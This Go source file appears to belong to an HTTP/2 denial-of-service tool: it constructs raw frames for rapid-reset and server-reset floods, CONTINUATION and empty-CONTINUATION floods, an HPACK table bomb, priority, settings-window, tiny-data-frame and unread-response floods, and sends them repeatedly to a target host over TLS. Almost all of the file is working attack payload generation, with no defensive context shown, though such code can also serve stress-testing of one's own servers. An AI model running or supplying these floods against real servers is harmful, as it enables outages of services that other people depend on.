package main

import (
	"bytes"
	"context"
	"encoding/binary"
	"strings"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// writeBatchBytes is the approximate size of each write.
const writeBatchBytes = 16 << 10

// h2Attack sends the HTTP/2 preface and then repeatedly sends the generator's output.
func h2Attack(begin func() (next func() []byte)) func(*attacker) (func(context.Context), error) {
	preface := append([]byte(http2.ClientPreface), appendH2Frame(nil, 4, 0, 0, "")...)
	return repeatOverTLS("h2", true, func() func() []byte {
		next, first := begin(), true
		return func() []byte {
			if first {
				first = false
				return preface
			}
			return next()
		}
	})
}

// appendH2Frame appends an HTTP/2 frame to b.
func appendH2Frame(b []byte, kind, flags byte, stream uint32, payload string) []byte {
	b = append(b, byte(len(payload)>>16), byte(len(payload)>>8), byte(len(payload)), kind, flags)
	return append(binary.BigEndian.AppendUint32(b, stream), payload...)
}

const (
	flagEndStream  = 1
	flagEndHeaders = 4
)

// headerBlock encodes request headers without using the dynamic HPACK table.
func headerBlock(method string, more ...hpack.HeaderField) string {
	var b bytes.Buffer
	enc := hpack.NewEncoder(&b)
	enc.SetMaxDynamicTableSize(0)
	for _, f := range append([]hpack.HeaderField{{Name: ":method", Value: method}, {Name: ":scheme", Value: "https"}, {Name: ":authority", Value: host}, {Name: ":path", Value: "/"}}, more...) {
		_ = enc.WriteField(f) // writing to memory cannot fail
	}
	return b.String()
}

// newPerStreamFrameGenerator returns a generator that calls appendOne for each new stream ID.
func newPerStreamFrameGenerator(appendOne func(b []byte, stream uint32) []byte) func() func() []byte {
	return func() func() []byte {
		var stream uint32 = 1
		b := make([]byte, 0, 2*writeBatchBytes)
		return func() []byte {
			for b = b[:0]; len(b) < writeBatchBytes; stream += 2 {
				b = appendOne(b, stream)
			}
			return b
		}
	}
}

var getHeaderBlock, postHeaderBlock = headerBlock("GET"), headerBlock("POST")

var rapidResetFlood = newPerStreamFrameGenerator(func(b []byte, stream uint32) []byte {
	return appendH2Frame(appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, getHeaderBlock), 3, 0, stream, "\x00\x00\x00\x08")
})

// serverResetFlood sends a window increment of zero, which makes the server reset the stream.
var serverResetFlood = newPerStreamFrameGenerator(func(b []byte, stream uint32) []byte {
	return appendH2Frame(appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, getHeaderBlock), 8, 0, stream, "\x00\x00\x00\x00")
})

// largeHeaders generates requests with n additional short headers.
func largeHeaders(n int) func() func() []byte {
	var more []hpack.HeaderField
	for range n {
		more = append(more, hpack.HeaderField{Name: "a", Value: "b"})
	}
	large := headerBlock("GET", more...)
	return newPerStreamFrameGenerator(func(b []byte, stream uint32) []byte {
		return appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, large)
	})
}

var manyHeadersFlood, tooManyHeadersFlood = largeHeaders(120), largeHeaders(400)

// repeatAfterPrefix returns a generator that sends a prefix once and then repeats the same bytes.
func repeatAfterPrefix(begin, then []byte) func() func() []byte {
	return func() func() []byte {
		first := true
		return func() []byte {
			if first {
				first = false
				return append(begin[:len(begin):len(begin)], then...)
			}
			return then
		}
	}
}

// repeatFrame returns a generator that sends the same HTTP/2 frame repeatedly.
func repeatFrame(kind, flags byte, stream uint32, payload string) func() func() []byte {
	var b []byte
	for len(b) < writeBatchBytes {
		b = appendH2Frame(b, kind, flags, stream, payload)
	}
	return repeatAfterPrefix(nil, b)
}

var (
	continuationFlood = func() func() func() []byte {
		fields := strings.Repeat("\x00\x01a\x01b", 3000)
		return repeatAfterPrefix(appendH2Frame(nil, 1, flagEndStream, 1, getHeaderBlock), appendH2Frame(nil, 9, 0, 1, fields))
	}()
	emptyContinuationFlood = func() func() func() []byte {
		var b []byte
		for len(b) < writeBatchBytes {
			b = appendH2Frame(b, 9, 0, 1, "")
		}
		return repeatAfterPrefix(appendH2Frame(nil, 1, flagEndStream, 1, getHeaderBlock), b)
	}()
	priorityFlood = func() func() func() []byte {
		var b []byte
		for stream := uint32(3); len(b) < writeBatchBytes; stream += 2 {
			b = appendH2Frame(b, 2, 0, stream, "\x00\x00\x00\x01\x10")
		}
		return repeatAfterPrefix(nil, b)
	}()
)

// hpackBomb adds a large header to the HPACK table and fills frames with references to it.
func hpackBomb() func() []byte {
	var stream uint32 = 1
	value := strings.Repeat("v", 3900)
	add := getHeaderBlock + "\x40\x01a" + "\x7f\xbd\x1d" + value // a literal with indexing; 127 + 3773 bytes
	names := getHeaderBlock + strings.Repeat("\xbe", writeBatchBytes-len(getHeaderBlock))
	b := appendH2Frame(nil, 1, flagEndStream|flagEndHeaders, stream, add)
	return func() []byte {
		out := b
		stream += 2
		b = appendH2Frame(b[len(b):], 1, flagEndStream|flagEndHeaders, stream, names)
		return out
	}
}

// windowSettingsFlood opens streams and repeatedly changes their flow-control windows.
func windowSettingsFlood() func() []byte {
	var begin, b []byte
	for i := range uint32(100) {
		begin = appendH2Frame(begin, 1, flagEndHeaders, 1+2*i, postHeaderBlock)
	}
	for len(b) < writeBatchBytes {
		b = appendH2Frame(b, 4, 0, 0, "\x00\x04\x00\x00\x00\x01")
		b = appendH2Frame(b, 4, 0, 0, "\x00\x04\x00\x00\xff\xff")
	}
	return repeatAfterPrefix(begin, b)()
}

// dataFrameFlood sends a body in empty or tiny frames.
func dataFrameFlood(payload string) func() func() []byte {
	var b []byte
	for len(b) < writeBatchBytes {
		b = appendH2Frame(b, 0, 0, 1, payload)
	}
	return repeatAfterPrefix(appendH2Frame(nil, 1, flagEndHeaders, 1, postHeaderBlock), b)
}

// unreadResponsesFlood sends requests with a zero flow-control window, which blocks the responses, and then keeps the
// connection busy.
func unreadResponsesFlood() func() []byte {
	begin := appendH2Frame(nil, 4, 0, 0, "\x00\x04\x00\x00\x00\x00")
	b := begin
	for i := range uint32(1000) {
		b = appendH2Frame(b, 1, flagEndStream|flagEndHeaders, 1+2*i, getHeaderBlock)
	}
	return repeatAfterPrefix(b, appendH2Frame(nil, 6, 0, 0, "12345678"))()
}
